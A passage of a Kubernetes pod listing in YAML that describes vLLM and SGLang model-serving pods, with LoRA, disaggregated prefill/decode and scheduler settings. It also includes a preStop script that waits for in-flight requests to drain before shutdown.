  nodeName: node-of-edits
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  terminationGracePeriodSeconds: 130
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:41Z"
    status: "True"
    type: PodScheduled
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:41Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:41Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:43Z"
    status: "True"
    type: Ready
  containerStatuses:
  - image: vllm/vllm-openai:v0.35.0
    imageID: ""
    lastState: {}
    name: vllm
    ready: true
    restartCount: 0
    state:
      running:
        startedAt: "2027-01-10T03:11:43Z"
  phase: Running
  qosClass: BestEffort
  startTime: "2027-01-10T03:11:41Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    scheduling.k8s.io/group-name: adapters-1
    volcano.sh/task-spec: server
  creationTimestamp: "2027-01-10T03:11:39Z"
  generation: 1
  labels:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: adapters-1
    modelserving.volcano.sh/name: adapters
    modelserving.volcano.sh/revision: bc5c44dc7
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
    modelserving.volcano.sh/role-template-hash: 576cbb664f
  name: adapters-1-server-0-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: adapters
    uid: a4649ea1-7de3-4a88-8bcb-90ed05db9fdf
  uid: f9fb7a80-1cd5-4f8a-8f10-46171e96c0f9
spec:
  containers:
  - args:
    - Org/m
    - --enable-lora
    - --served-model-name=base
    - --port=8000
    - --enable-prompt-tokens-details
    - --shutdown-timeout=120
    command:
    - vllm
    - serve
    env:
    - name: ENTRY_ADDRESS
      value: adapters-1-server-0-0.edits
    - name: GROUP_SIZE
      value: "1"
    - name: WORKER_INDEX
      value: "0"
    - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
      value: "true"
    - name: VLLM_LORA_RESOLVER_CACHE_DIR
      value: /adapters
    image: vllm/vllm-openai:v0.35.0
    imagePullPolicy: IfNotPresent
    name: vllm
    ports:
    - containerPort: 8000
      name: http
      protocol: TCP
    readinessProbe:
      failureThreshold: 3
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        nvidia.com/gpu: "1"
    startupProbe:
      failureThreshold: 1800
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 1
      successThreshold: 1
      timeoutSeconds: 5
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  nodeName: node-of-edits
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  terminationGracePeriodSeconds: 130
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:40Z"
    status: "True"
    type: PodScheduled
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:39Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:39Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:41Z"
    status: "True"
    type: Ready
  containerStatuses:
  - image: vllm/vllm-openai:v0.35.0
    imageID: ""
    lastState: {}
    name: vllm
    ready: true
    restartCount: 0
    state:
      running:
        startedAt: "2027-01-10T03:11:41Z"
  phase: Running
  qosClass: BestEffort
  startTime: "2027-01-10T03:11:39Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    scheduling.k8s.io/group-name: no-plugin-0
    volcano.sh/task-spec: server
  creationTimestamp: "2027-01-10T03:11:52Z"
  generation: 1
  labels:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: no-plugin-0
    modelserving.volcano.sh/name: no-plugin
    modelserving.volcano.sh/revision: 787f5d746d
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
    modelserving.volcano.sh/role-template-hash: 7cb88768f6
  name: no-plugin-0-server-0-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: no-plugin
    uid: 5ed4d696-fa20-4e8d-b02f-a3043839ff36
  uid: 268a43ba-d0ba-4125-901d-3f09dc7c93d3
spec:
  containers:
  - args:
    - Org/m
    - --enable-lora
    - --served-model-name=base
    command:
    - vllm
    - serve
    env:
    - name: ENTRY_ADDRESS
      value: no-plugin-0-server-0-0.edits
    - name: GROUP_SIZE
      value: "1"
    - name: WORKER_INDEX
      value: "0"
    - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
      value: "true"
    - name: VLLM_LORA_RESOLVER_CACHE_DIR
      value: /adapters
    image: vllm/vllm-openai:v0.35.0
    imagePullPolicy: IfNotPresent
    name: vllm
    ports:
    - containerPort: 8000
      protocol: TCP
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        nvidia.com/gpu: "1"
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
  dnsPolicy: ClusterFirst
  enableServiceLinks: true
  nodeName: node-of-edits
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  terminationGracePeriodSeconds: 30
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:53Z"
    status: "True"
    type: PodScheduled
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:51Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:51Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:53Z"
    status: "True"
    type: Ready
  containerStatuses:
  - image: vllm/vllm-openai:v0.35.0
    imageID: ""
    lastState: {}
    name: vllm
    ready: true
    restartCount: 0
    state:
      running:
        startedAt: "2027-01-10T03:11:53Z"
  phase: Running
  qosClass: BestEffort
  startTime: "2027-01-10T03:11:51Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    scheduling.k8s.io/group-name: ranks-0
    volcano.sh/task-spec: server
  creationTimestamp: "2027-01-10T03:11:39Z"
  generation: 1
  labels:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: ranks-0
    modelserving.volcano.sh/name: ranks
    modelserving.volcano.sh/revision: b86cccd86
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
    modelserving.volcano.sh/role-template-hash: 848489b598
  name: ranks-0-server-0-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: ranks
    uid: 65c2d773-3754-4025-a9c0-94458e536a31
  uid: f3d8820b-c3d0-4253-8125-e3f0e7b1ee02
spec:
  containers:
  - args:
    - Org/m
    - --enable-lora
    - --data-parallel-size=2
    - --served-model-name=base
    - --port=8000
    - --enable-prompt-tokens-details
    - --shutdown-timeout=120
    command:
    - vllm
    - serve
    env:
    - name: ENTRY_ADDRESS
      value: ranks-0-server-0-0.edits
    - name: GROUP_SIZE
      value: "1"
    - name: WORKER_INDEX
      value: "0"
    - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
      value: "true"
    - name: VLLM_LORA_RESOLVER_CACHE_DIR
      value: /adapters
    - name: VLLM_ENGINE_READY_TIMEOUT_S
      value: "3600"
    image: vllm/vllm-openai:v0.35.0
    imagePullPolicy: IfNotPresent
    name: vllm
    ports:
    - containerPort: 8000
      name: http
      protocol: TCP
    readinessProbe:
      failureThreshold: 3
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    resources:
      limits:
        nvidia.com/gpu: "2"
      requests:
        nvidia.com/gpu: "2"
    startupProbe:
      failureThreshold: 1800
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 1
      successThreshold: 1
      timeoutSeconds: 5
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  nodeName: node-of-edits
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  terminationGracePeriodSeconds: 130
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:41Z"
    status: "True"
    type: PodScheduled
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:42Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:42Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:44Z"
    status: "True"
    type: Ready
  containerStatuses:
  - image: vllm/vllm-openai:v0.35.0
    imageID: ""
    lastState: {}
    name: vllm
    ready: true
    restartCount: 0
    state:
      running:
        startedAt: "2027-01-10T03:11:44Z"
  phase: Running
  qosClass: BestEffort
  startTime: "2027-01-10T03:11:42Z"
---
apiVersion: v1
kind: Pod
metadata:
  creationTimestamp: "2027-01-10T03:11:56Z"
  generation: 1
  labels:
    gangway.dev/vllmservice: service
  name: service-0
  namespace: edits
  uid: db9b06f4-0e88-4b22-88d7-ff7eeb8c3213
spec:
  containers:
  - args:
    - Org/m
    - --served-model-name
    - base
    - --port
    - "8000"
    - --enable-prompt-tokens-details
    - --dtype
    - auto
    - --max-model-len
    - "4096"
    - --max-num-seqs
    - "8"
    - --shutdown-timeout
    - "120"
    - --enable-lora
    env:
    - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
      value: "true"
    - name: VLLM_LORA_RESOLVER_CACHE_DIR
      value: /adapters
    - name: XDG_CACHE_HOME
      value: /var/cache/vllm
    - name: GANGWAY_POD_IP
      valueFrom:
        fieldRef:
          apiVersion: v1
          fieldPath: status.podIP
    image: vllm/vllm-openai:v0.35.0
    imagePullPolicy: IfNotPresent
    lifecycle:
      preStop:
        exec:
          command:
          - python3
          - -c
          - |
            """Gangway: delay SIGTERM until vLLM has no open requests."""

            import http.client
            import os
            import sys
            import time

            OPEN = ("vllm:num_requests_running", "vllm:num_requests_waiting")
            WORK = (
                "vllm:generation_tokens_total",
                "vllm:prompt_tokens_total",
                "vllm:kv_cache_usage_perc",
                "vllm:gpu_cache_usage_perc",
            )


            def read_metrics(port: int) -> list[str]:
                server = http.client.HTTPConnection(os.environ["GANGWAY_POD_IP"], port, timeout=5)
                server.request("GET", "/metrics")
                return server.getresponse().read().decode().splitlines()


            def drain(port: int, min_seconds: int, max_seconds: int, frozen_seconds: int) -> None:
                deadline = time.monotonic() + max_seconds
                time.sleep(min_seconds)
                last_work, last_progress = None, time.monotonic()
                while time.monotonic() < min(deadline, last_progress + frozen_seconds):
                    try:
                        lines = read_metrics(port)
                    except ConnectionRefusedError:
                        return  # It still loads, or has ended.
                    except (OSError, http.client.HTTPException):
                        time.sleep(1)  # It may only be busy.
                        continue
                    time.sleep(1)  # This also lets the last tokens reach their clients.
                    if not any(float(line.split()[-1]) for line in lines if line.startswith(OPEN)):
                        return
                    work = [line for line in lines if line.startswith(WORK)]
                    if work != last_work:
                        last_work, last_progress = work, time.monotonic()


            drain(*map(int, sys.argv[1:]))
          - "8000"
          - "5"
          - "600"
          - "60"
    name: vllm
    ports:
    - containerPort: 8000
      name: http
      protocol: TCP
    readinessProbe:
      failureThreshold: 3
      httpGet:
        path: /health
        port: http
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        nvidia.com/gpu: "1"
    startupProbe:
      failureThreshold: 1800
      httpGet:
        path: /health
        port: http
        scheme: HTTP
      periodSeconds: 1
      successThreshold: 1
      timeoutSeconds: 5
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
    - mountPath: /var/cache/vllm
      name: vllm-cache
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  nodeName: node-of-edits
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: default-scheduler
  securityContext: {}
  terminationGracePeriodSeconds: 730
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
  - emptyDir: {}
    name: vllm-cache
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:56Z"
    status: "True"
    type: PodScheduled
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:54Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:54Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:56Z"
    status: "True"
    type: Ready
  containerStatuses:
  - image: vllm/vllm-openai:v0.35.0
    imageID: ""
    lastState: {}
    name: vllm
    ready: true
    restartCount: 0
    state:
      running:
        startedAt: "2027-01-10T03:11:56Z"
  phase: Running
  qosClass: BestEffort
  startTime: "2027-01-10T03:11:54Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    scheduling.k8s.io/group-name: sglang-pair-0
    volcano.sh/task-spec: decode
  creationTimestamp: "2027-01-10T03:11:50Z"
  generation: 1
  labels:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: sglang-pair-0
    modelserving.volcano.sh/name: sglang-pair
    modelserving.volcano.sh/revision: 5f7f598fb6
    modelserving.volcano.sh/role: decode
    modelserving.volcano.sh/role-id: decode-0
    modelserving.volcano.sh/role-template-hash: "7687886759"
  name: sglang-pair-0-decode-0-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang-pair
    uid: 93c49d6d-6976-4568-860f-4bdb2344df95
  uid: ebb90b3b-48ae-400d-9cef-e750b6cfeb40
spec:
  containers:
  - args:
    - Org/m
    - --enable-lora
    - --served-model-name=base
    - --port=30000
    - --host=0.0.0.0
    - --enable-cache-report
    - --enable-metrics
    - --disaggregation-mode=decode
    - --disaggregation-transfer-backend=mooncake_tcp
    command:
    - sglang
    - serve
    env:
    - name: ENTRY_ADDRESS
      value: sglang-pair-0-decode-0-0.edits
    - name: GROUP_SIZE
      value: "1"
    - name: WORKER_INDEX
      value: "0"
    - name: MC_TCP_MAX_QUEUED_TRANSFERS_PER_PEER
      value: "65535"
    - name: SGLANG_MOONCAKE_MAX_TRANSFER_BATCH_INDICES
      value: "64"
    image: lmsysorg/sglang:v1.0.1
    imagePullPolicy: IfNotPresent
    name: sglang
    ports:
    - containerPort: 30000
      name: http
      protocol: TCP
    readinessProbe:
      failureThreshold: 3
      httpGet:
        path: /health
        port: 30000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 10
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        nvidia.com/gpu: "1"
    startupProbe:
      failureThreshold: 1800
      httpGet:
        path: /health
        port: 30000
        scheme: HTTP
      periodSeconds: 1
      successThreshold: 1
      timeoutSeconds: 10
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  nodeName: node-of-edits
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  terminationGracePeriodSeconds: 130
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:52Z"
    status: "True"
    type: PodScheduled
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:50Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:50Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:52Z"
    status: "True"
    type: Ready
  containerStatuses:
  - image: lmsysorg/sglang:v1.0.1
    imageID: ""
    lastState: {}
    name: sglang
    ready: true
    restartCount: 0
    state:
      running:
        startedAt: "2027-01-10T03:11:52Z"
  phase: Running
  qosClass: BestEffort
  startTime: "2027-01-10T03:11:50Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    scheduling.k8s.io/group-name: sglang-pair-0
    volcano.sh/task-spec: prefill
  creationTimestamp: "2027-01-10T03:11:50Z"
  generation: 1
  labels:
    gangway.dev/serving: prefill
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: sglang-pair-0
    modelserving.volcano.sh/name: sglang-pair
    modelserving.volcano.sh/revision: 5f7f598fb6
    modelserving.volcano.sh/role: prefill
    modelserving.volcano.sh/role-id: prefill-0
    modelserving.volcano.sh/role-template-hash: 6988f7f459
  name: sglang-pair-0-prefill-0-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang-pair
    uid: 93c49d6d-6976-4568-860f-4bdb2344df95
  uid: 47221e11-9949-432d-b87d-6843c99760a1
spec:
  containers:
  - args:
    - Org/m
    - --enable-lora
    - --served-model-name=base
    - --port=30000
    - --host=0.0.0.0
    - --enable-cache-report
    - --enable-metrics
    - --disaggregation-mode=prefill
    - --disaggregation-transfer-backend=mooncake_tcp
    command:
    - sglang
    - serve
    env:
    - name: ENTRY_ADDRESS
      value: sglang-pair-0-prefill-0-0.edits
    - name: GROUP_SIZE
      value: "1"
    - name: WORKER_INDEX
      value: "0"
    - name: MC_TCP_MAX_QUEUED_TRANSFERS_PER_PEER
      value: "65535"
    - name: SGLANG_MOONCAKE_MAX_TRANSFER_BATCH_INDICES
      value: "64"
    image: lmsysorg/sglang:v1.0.1
    imagePullPolicy: IfNotPresent
    name: sglang
    ports:
    - containerPort: 30000
      name: http
      protocol: TCP
    readinessProbe:
      failureThreshold: 3
      httpGet:
        path: /health
        port: 30000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 10
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        nvidia.com/gpu: "1"
    startupProbe:
      failureThreshold: 1800
      httpGet:
        path: /health
        port: 30000
        scheme: HTTP
      periodSeconds: 1
      successThreshold: 1
      timeoutSeconds: 10
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  nodeName: node-of-edits
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  terminationGracePeriodSeconds: 130
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:51Z"
    status: "True"
    type: PodScheduled
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:50Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:50Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:52Z"
    status: "True"
    type: Ready
  containerStatuses:
  - image: lmsysorg/sglang:v1.0.1
    imageID: ""
    lastState: {}
    name: sglang
    ready: true
    restartCount: 0
    state:
      running:
        startedAt: "2027-01-10T03:11:52Z"
  phase: Running
  qosClass: BestEffort
  startTime: "2027-01-10T03:11:50Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    scheduling.k8s.io/group-name: user-0
    volcano.sh/task-spec: server
  creationTimestamp: "2027-01-10T03:11:41Z"
  generation: 1
  labels:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: user-0
    modelserving.volcano.sh/name: user
    modelserving.volcano.sh/revision: 6fbfb6f487
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
    modelserving.volcano.sh/role-template-hash: 648f898b95
  name: user-0-server-0-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: user
    uid: 3844a0c4-8a01-41aa-b971-8e4d6aea01f7
  uid: 334f6c31-2ee9-4c76-8425-aa63345a6d3c
spec:
  containers:
  - args:
    - Org/m
    - --enable-lora
    - --served-model-name=base
    - --port=8000
    - --enable-prompt-tokens-details
    - --shutdown-timeout=120
    command:
    - vllm
    - serve
    env:
    - name: ENTRY_ADDRESS
      value: user-0-server-0-0.edits
    - name: GROUP_SIZE
      value: "1"
    - name: WORKER_INDEX
      value: "0"
    - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
      value: "true"
    - name: VLLM_LORA_RESOLVER_CACHE_DIR
      value: /adapters
    - name: USER
      value: vllm
    - name: XDG_CACHE_HOME
      value: /var/cache/vllm
    - name: HOME
      value: /var/cache/vllm
    image: vllm/vllm-openai:v0.35.0
    imagePullPolicy: IfNotPresent
    name: vllm
    ports:
    - containerPort: 8000
      name: http
      protocol: TCP
    readinessProbe:
      failureThreshold: 3
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        nvidia.com/gpu: "1"
    startupProbe:
      failureThreshold: 1800
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 1
      successThreshold: 1
      timeoutSeconds: 5
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
    - mountPath: /var/cache/vllm
      name: vllm-cache
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  nodeName: node-of-edits
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext:
    runAsUser: 1000
  terminationGracePeriodSeconds: 130
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
  - emptyDir: {}
    name: vllm-cache
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:44Z"
    status: "True"
    type: PodScheduled
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:43Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:43Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:45Z"
    status: "True"
    type: Ready
  containerStatuses:
  - image: vllm/vllm-openai:v0.35.0
    imageID: ""
    lastState: {}
    name: vllm
    ready: true
    restartCount: 0
    state:
      running:
        startedAt: "2027-01-10T03:11:45Z"
  phase: Running
  qosClass: BestEffort
  startTime: "2027-01-10T03:11:43Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    scheduling.k8s.io/group-name: vllm-pair-0
    volcano.sh/task-spec: decode
  creationTimestamp: "2027-01-10T03:11:49Z"
  generation: 1
  labels:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: vllm-pair-0
    modelserving.volcano.sh/name: vllm-pair
    modelserving.volcano.sh/revision: 6d9cc85b54
    modelserving.volcano.sh/role: decode
    modelserving.volcano.sh/role-id: decode-0
    modelserving.volcano.sh/role-template-hash: 979d68c5c
  name: vllm-pair-0-decode-0-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: vllm-pair
    uid: 60fa1e4e-0922-4789-a07f-7b840dce5cec
  uid: c7da6900-e314-4619-b51f-447b8ff51810
spec:
  containers:
  - args:
    - Org/m
    - --enable-lora
    - --served-model-name=base
    - --port=8000
    - --enable-prompt-tokens-details
    - --shutdown-timeout=120
    - --kv-transfer-config={"kv_connector":"NixlConnector","kv_role":"kv_consumer"}
    command:
    - vllm
    - serve
    env:
    - name: ENTRY_ADDRESS
      value: vllm-pair-0-decode-0-0.edits
    - name: GROUP_SIZE
      value: "1"
    - name: WORKER_INDEX
      value: "0"
    - name: VLLM_NIXL_SIDE_CHANNEL_HOST
      valueFrom:
        fieldRef:
          apiVersion: v1
          fieldPath: status.podIP
    - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
      value: "true"
    - name: VLLM_LORA_RESOLVER_CACHE_DIR
      value: /adapters
    image: vllm/vllm-openai:v0.35.0
    imagePullPolicy: IfNotPresent
    name: vllm
    ports:
    - containerPort: 8000
      name: http
      protocol: TCP
    readinessProbe:
      failureThreshold: 3
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        nvidia.com/gpu: "1"
    startupProbe:
      failureThreshold: 1800
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 1
      successThreshold: 1
      timeoutSeconds: 5
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  nodeName: node-of-edits
  preemptionPolicy: PreemptLowerPriority
  priority: 0
  restartPolicy: Always
  schedulerName: volcano
  securityContext: {}
  terminationGracePeriodSeconds: 130
  tolerations:
  - effect: NoExecute
    key: node.kubernetes.io/not-ready
    operator: Exists
    tolerationSeconds: 300
  - effect: NoExecute
    key: node.kubernetes.io/unreachable
    operator: Exists
    tolerationSeconds: 300
  volumes:
  - emptyDir:
      medium: Memory
    name: dshm
status:
  conditions:
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:49Z"
    status: "True"
    type: PodScheduled
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:48Z"
    status: "True"
    type: Initialized
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:48Z"
    status: "True"
    type: ContainersReady
  - lastProbeTime: null
    lastTransitionTime: "2027-01-10T03:11:50Z"
    status: "True"
    type: Ready
  containerStatuses:
  - image: vllm/vllm-openai:v0.35.0
    imageID: ""
    lastState: {}
    name: vllm
    ready: true
    restartCount: 0
    state:
      running:
        startedAt: "2027-01-10T03:11:50Z"
  phase: Running
  qosClass: BestEffort
  startTime: "2027-01-10T03:11:48Z"
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    scheduling.k8s.io/group-name: vllm-pair-0
    volcano.sh/task-spec: prefill
  creationTimestamp: "2027-01-10T03:11:49Z"
  generation: 1
  labels:
    gangway.dev/serving: prefill
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: vllm-pair-0
    modelserving.volcano.sh/name: vllm-pair
    modelserving.volcano.sh/revision: 6d9cc85b54
    modelserving.volcano.sh/role: prefill
    modelserving.volcano.sh/role-id: prefill-0
    modelserving.volcano.sh/role-template-hash: 94b9bd4ff
  name: vllm-pair-0-prefill-0-0
  namespace: edits
  ownerReferences:
